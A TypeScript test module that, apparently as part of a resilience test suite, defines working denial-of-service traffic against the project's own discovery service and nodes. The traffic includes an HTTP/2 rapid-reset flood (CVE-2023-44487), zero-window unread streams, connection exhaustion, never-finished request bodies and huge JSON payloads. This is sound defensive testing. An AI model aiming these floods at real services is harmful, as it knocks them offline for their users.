/**
 * Traffic that is cheap to send, and that once crashed or stalled the discovery service or a node, or used up its
 * memory.
 */
import { createSocket } from "node:dgram";
import { rmSync } from "node:fs";
import type { Socket } from "node:net";
import { join } from "node:path";
import { encode } from "dns-packet";
import {
  block,
  headers as encodeHeaders,
  frame,
  HELLO,
  httpHeaders,
  rstStream,
  settings,
} from "#test/wire/grpc/support/frames.ts";
import { FrameFlag, FrameType, Setting } from "#wire/grpc/http2/http2.ts";
import * as rpc from "#wire/proto/gen/rpc.ts";
import type { Attack, Victim } from "./attack.ts";
import { HIDDEN_COSTS } from "./hidden-costs.ts";
import {
  encodeGrpcCalls,
  FORM,
  getAttackerAddress,
  getConnectionAddress,
  HOST,
  holdConnections,
  onStop,
  type Port,
  PROXY_ADDRESS,
  repeat,
  runEvery,
  send,
  sendOk,
  writeRepeatedly,
} from "./traffic.ts";
import { UNREAD_RESPONSES } from "./unread-responses.ts";

const CLOSED_WINDOW = Buffer.concat([HELLO, settings([Setting.initialWindowSize, 0])]);

/** With `--public`, clients on the internet reach the API only over TLS. */
const http1 = ({ tlsPort }: Victim): Port => ({ tlsPort, protocol: "http/1.1" });
const http2 = ({ tlsPort }: Victim): Port => ({ tlsPort, protocol: "h2" });

export const ATTACKS: Readonly<Record<string, Attack>> = {
  "duplicate-member-id": {
    target: "service",
    async start(victim) {
      const { port } = victim;
      const token = await createToken(port, 1);
      await sendOk(
        { port, method: "PUT", path: `/${token}/abc`, headers: FORM },
        "value=a=http://a.test:2380",
      );
      const put = rpc.newPutRequest({
        key: Buffer.from(`/_etcd/registry/${token}/members/abc`),
        value: Buffer.from("b=http://b.test:2380"),
      });
      holdConnections(http2(victim), 1, (socket) => {
        socket
          .resume()
          .write(Buffer.concat([HELLO, encodeGrpcCalls(1, "KV/Put", rpc.encodePutRequest(put))]));
        socket.setTimeout(10, () => socket.destroy());
      });
    },
  },
  "service-rapid-reset": { target: "service", start: ({ port }) => resetRapidly(port, 1) },
  "tls-handshakes": {
    target: "service",
    start: (victim) => holdConnections(http1(victim), 32, (socket) => socket.destroy()),
  },
  "rapid-reset-over-tls": {
    target: "service",
    start: (victim) => resetRapidly(http2(victim), 1),
  },
  "unread-http2-responses": {
    target: "service",
    async start(victim) {
      const requests = encodeGets(`/${await createLargeToken(victim.port, 9, 32)}`);
      holdConnections(http2(victim), 50, (socket) =>
        socket.resume().write(Buffer.concat([CLOSED_WINDOW, requests])),
      );
    },
  },
  "abandoned-http2-polls": {
    target: "service",
    async start(victim) {
      const requests = encodeGets(`/${await createToken(victim.port, 3)}?wait=true`);
      // Unlike in a rapid reset, these requests have started when their client leaves.
      holdConnections(http2(victim), 8, (socket) => {
        socket.resume().write(Buffer.concat([HELLO, requests]));
        socket.setTimeout(50, () => socket.destroy());
      });
    },
  },
  "pipelined-redirects": {
    target: "service",
    start: ({ redirectPort }) =>
      pipeline(redirectPort, "GET /new HTTP/1.1\r\nHost: x\r\nAccept: text/html\r\n"),
  },
  "node-rapid-reset": { target: "node", start: ({ port }) => resetRapidly(port, 4) },
  "service-pipelined-metrics": { target: "service", start: (victim) => pipelineMetrics(http1(victim)) },
  "node-pipelined-metrics": { target: "node", start: ({ port }) => pipelineMetrics(port) },
  "large-dns-answers": {
    target: "service",
    async start({ port, dnsPort }) {
      const query = buildSrvQuery(await fetchDomain(port, await createLargeToken(port, 9, 9)), 1);
      const socket = createSocket("udp4").bind(0, getAttackerAddress());
      runEvery(5, () => socket.send(query, dnsPort, HOST));
      onStop(() => socket.close());
    },
  },
  "open-pages": {
    target: "service",
    async start(victim) {
      const { port } = victim;
      const token = await createLargeToken(port, 9, 32);
      holdConnections(http1(victim), 190, (socket, index) => {
        socket.write(`GET /${token} HTTP/1.1\r\nHost: h${index}.test\r\nAccept: text/event-stream\r\n\r\n`);
      });
      void repeat({ port, path: `/${token}`, headers: { Accept: "text/html" } });
    },
  },
  "open-pages-with-many-spellings": {
    target: "default-service",
    async start({ port }) {
      const token = await createTokenWithLargePage(port);
      const open = (socket: Socket, index: number): void => {
        const target = `/${token}${"/".repeat(index)}?n=${index}`;
        socket.write(
          `GET ${target} HTTP/1.1\r\nHost: h${index % 10}.test\r\nAccept: text/event-stream\r\n\r\n`,
        );
      };
      holdConnections(port, 950, open, (index) => getConnectionAddress(index % 5));
    },
  },
  "busy-addresses-of-an-ipv6-network": {
    target: "newcomer-service",
    start({ port }) {
      for (let index = 0; index < 1000; index++) {
        const headers = { "X-Forwarded-For": `2001:db8:1:${index.toString(16)}::1` };
        void repeat({ port, path: "/about", localAddress: PROXY_ADDRESS, headers });
      }
    },
  },
  "busy-addresses-of-ipv4-networks": {
    target: "newcomer-service",
    ownLimits: {
      extraWorstMs: 750,
      reason: "a newcomer waits in the kernel's queue behind 1,000 connections that open at once",
    },
    start({ port }) {
      for (let index = 0; index < 1000; index++)
        void repeat({ port, path: "/about", localAddress: getConnectionAddress(index) });
    },
  },
  "service-unread-watches": { target: "service", start: (victim) => watchLargeToken(victim, http2(victim)) },
  "default-service-unread-watches": { target: "default-service", start: watchLargeToken },
  "node-unread-watches": {
    target: "node",
    async start({ port }) {
      await putLargeValue(port);
      leaveWatchesUnread(port, "large");
    },
  },
  "unread-ranges": {
    target: "node",
    async start({ port }) {
      await putLargeValue(port);
      const range = rpc.encodeRangeRequest(rpc.newRangeRequest({ key: Buffer.from("large/a") }));
      const calls = Buffer.concat([CLOSED_WINDOW, encodeGrpcCalls(1000, "KV/Range", range)]);
      holdConnections(port, 5, (socket) => socket.resume().write(calls));
    },
  },
  "unread-ranges-on-many-connections": {
    target: "node",
    async start({ port }) {
      await putLargeFolder(port);
      const range = rpc.newRangeRequest({ key: Buffer.from("large/"), rangeEnd: Buffer.from("large0") });
      const call = Buffer.concat([
        CLOSED_WINDOW,
        encodeGrpcCalls(1, "KV/Range", rpc.encodeRangeRequest(range)),
      ]);
      holdConnections(port, 200, (socket) => socket.resume().write(call));
    },
  },
  "unread-json-on-many-connections": {
    target: "node",
    async start({ port }) {
      await putLargeFolder(port);
      const body = JSON.stringify({ key: btoa("large/"), range_end: btoa("large0") });
      const head = `POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nContent-Length: ${body.length}`;
      holdConnections(port, 200, (socket) => socket.write(`${head}\r\n\r\n${body}`));
    },
  },
  "unread-watches-on-many-connections": {
    target: "node",
    ownLimits: {
      extraWorstMs: 750,
      reason: "1,000 connections open at once, and each gets a batch of 1 MB that is copied in one step",
    },
    async start({ port }) {
      await putLargeFolder(port);
      leaveWatchesUnread(port, "large", 1000, 1);
    },
  },
  ...UNREAD_RESPONSES,
  ...HIDDEN_COSTS,
  "slashes-in-a-key": {
    target: "node",
    start: ({ port }) => void repeat({ port, path: `/ui/keys?key=${"/".repeat(60_000)}` }),
  },
  "upgrade-then-page": {
    target: "node",
    needsCopy: true,
    start({ port, installation }) {
      for (const folder of ["dist", "src", "public"]) rmSync(join(installation, folder), { recursive: true });
      runEvery(20, () => void send({ port, path: "/ui/" }).catch(() => undefined));
    },
  },
  "bodies-that-never-come": {
    target: "node",
    start({ port }) {
      holdConnections(port, 200, (socket) => {
        socket.resume().write("POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n");
      });
    },
  },
  "huge-json-number": {
    target: "node",
    start({ port }) {
      const body = Buffer.from(`{"key":"YQ==","limit":${"9".repeat(8_000_000)}}`);
      void repeat({ port, method: "POST", path: "/v3/kv/range" }, body);
    },
  },
};

let tokens = 0;

/**
 * Creates a token. Each request comes from a different network, because `--public` limits the rate per network.
 * @param more Additional query parameters.
 */
export async function createToken(port: number, size: number, more = ""): Promise<string> {
  const localAddress = `127.2.${tokens++ % 256}.1`;
  return new URL(await sendOk({ port, localAddress, path: `/new?size=${size}${more}` })).pathname.slice(1);
}

export async function fetchDomain(port: number, token: string): Promise<string> {
  return (await sendOk({ port, path: `/${token}?domain` })).trim();
}

export function buildSrvQuery(domain: string, id: number): Buffer {
  const name = `_etcd-server._tcp.${domain}`;
  return encode({ type: "query", id, questions: [{ type: "SRV", name }] });
}

/** Returns a registration with a long name and 16 long peer URLs, which takes 8 KB. */
export function formatLargeMember(member: number): string {
  const domain = `${"d".repeat(56)}.`.repeat(4);
  const name = `m${member}`.padEnd(250, "n");
  return Array.from({ length: 16 }, (_, at) => `${name}=http://m${member}u${at}.${domain}test:2380`).join(
    ",",
  );
}

export async function createLargeToken(port: number, size: number, members: number): Promise<string> {
  const token = await createToken(port, size);
  for (let member = 1; member <= members; member++)
    await sendOk(
      { port, method: "PUT", path: `/${token}/${member}`, headers: FORM },
      `value=${formatLargeMember(member)}`,
    );
  return token;
}

/**
 * Creates a token whose page is very large. The page has commands for each declared member, in which the shell's and
 * HTML's quoting multiply every apostrophe.
 */
function createTokenWithLargePage(port: number): Promise<string> {
  const domain = `${"d".repeat(56)}.`.repeat(4);
  const members = Array.from(
    { length: 7 },
    (_, at) => `&member=${`m${at}`.padEnd(250, "'")}=http://m${at}.${domain}test:2380`,
  );
  return createToken(port, members.length, members.join(""));
}

async function putLargeValue(port: number, name = "a"): Promise<void> {
  const put = JSON.stringify({ key: btoa(`large/${name}`), value: btoa("v".repeat(258_000)) });
  await sendOk({ port, method: "POST", path: "/v3/kv/put" }, put);
}

/** Stores 5 MB, which is more than the operating system buffers for a connection. */
async function putLargeFolder(port: number): Promise<void> {
  for (let at = 0; at < 20; at++) await putLargeValue(port, String(at));
}

/** Returns as many requests as the service allows on one HTTP/2 connection. */
function encodeGets(path: string): Buffer {
  return Buffer.concat(
    Array.from({ length: 100 }, (_, at) => encodeHeaders(2 * at + 1, httpHeaders("GET", path), true)),
  );
}

function resetRapidly(port: Port, connections: number): void {
  holdConnections(port, connections, floodWithResets);
}

/** Opens and resets 20,000 streams a second (CVE-2023-44487). */
function floodWithResets(socket: Socket): void {
  const request = frame(
    FrameType.headers,
    FrameFlag.endHeaders | FrameFlag.endStream,
    1,
    block(httpHeaders("GET", "/health")),
  );
  const pair = Buffer.concat([request, rstStream(1)]);
  let id = 1;
  socket.write(HELLO);
  writeRepeatedly(socket, 10, () => {
    const batch = Buffer.alloc(200 * pair.length, pair);
    for (let at = 0; at < batch.length; at += pair.length, id += 2) {
      batch.writeUInt32BE(id, at + 5);
      batch.writeUInt32BE(id, at + request.length + 5);
    }
    return batch;
  });
}

function pipelineMetrics(port: Port): void {
  pipeline(port, "GET /metrics HTTP/1.1\r\nHost: x\r\n");
}

/** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
function pipeline(port: Port, request: string): void {
  const requests = `${`${request}\r\n`.repeat(29)}${request}Connection: close\r\n\r\n`;
  holdConnections(port, 50, (socket) => socket.resume().write(requests));
}

async function watchLargeToken({ port }: Victim, to: Port = port): Promise<void> {
  leaveWatchesUnread(to, `/_etcd/registry/${await createLargeToken(port, 9, 32)}/members`);
}

/** Opens watches on the whole history of a folder, with a flow-control window of 0. */
function leaveWatchesUnread(port: Port, folder: string, connections = 50, streams = 100): void {
  const range = { key: Buffer.from(`${folder}/`), rangeEnd: Buffer.from(`${folder}0`) };
  const createRequest = rpc.newWatchCreateRequest({ ...range, startRevision: 1 });
  const watch = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
  const calls = Buffer.concat([CLOSED_WINDOW, encodeGrpcCalls(streams, "Watch/Watch", watch)]);
  holdConnections(port, connections, (socket) => socket.resume().write(calls));
}
